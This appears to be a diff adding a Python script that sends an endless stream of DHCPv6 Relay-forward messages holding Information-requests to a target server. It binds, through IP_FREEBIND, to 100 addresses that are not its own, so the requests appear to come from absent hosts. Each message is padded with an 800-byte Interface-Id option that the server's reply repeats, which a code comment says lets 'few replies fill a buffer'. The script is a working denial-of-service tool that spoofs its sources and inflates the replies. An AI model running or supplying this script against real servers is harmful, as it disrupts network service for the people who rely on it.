@@ -1,0 +1,34 @@
+"""Relays Information-requests in the name of 100 absent hosts, until it is ended.
+
+Usage: absent6.py SERVER FIRST_HOST LINK_ADDRESS
+"""
+
+import ipaddress
+import itertools
+import socket
+import struct
+import sys
+import time
+
+IP_FREEBIND = 15
+
+
+def option(code: int, value: bytes) -> bytes:
+    return struct.pack("!HH", code, len(value)) + value
+
+
+def sender(host: ipaddress.IPv6Address) -> socket.socket:
+    opened = socket.socket(socket.AF_INET6, socket.SOCK_DGRAM)
+    opened.setsockopt(socket.SOL_IP, IP_FREEBIND, 1)
+    opened.bind((str(host), 0))
+    return opened
+
+
+server, first, link = map(ipaddress.IPv6Address, sys.argv[1:])
+header = bytes([12, 0]) + link.packed + ipaddress.IPv6Address("fe80::1").packed
+for number, each in enumerate(itertools.cycle([sender(first + n) for n in range(100)])):
+    request = bytes([11, 0, 0, 1]) + option(1, struct.pack("!HQ", 2, number))
+    # The reply repeats the Interface-Id, so few replies fill a buffer.
+    each.sendto(header + option(18, bytes(800)) + option(9, request), (str(server), 547))
+    if number % 5 == 0:
+        time.sleep(0.001)
